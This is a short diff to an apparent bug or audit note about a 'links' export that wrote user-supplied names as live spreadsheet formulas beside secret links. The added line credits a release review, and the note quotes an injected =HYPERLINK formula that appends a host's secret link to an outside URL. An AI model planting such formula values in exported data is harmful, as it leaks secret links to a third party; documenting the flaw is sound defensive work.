@@ -1,5 +1,7 @@
 # `links` wrote names as spreadsheet formulas, beside the secret links
 
+**Found by.** The review of the release at cb3363e.
+
 **Showed:** the name `=HYPERLINK("https://example.com/?"&D2)` came out as it was, where D2 is a host's link.
 
 **Cause:** cells were copied unchanged.
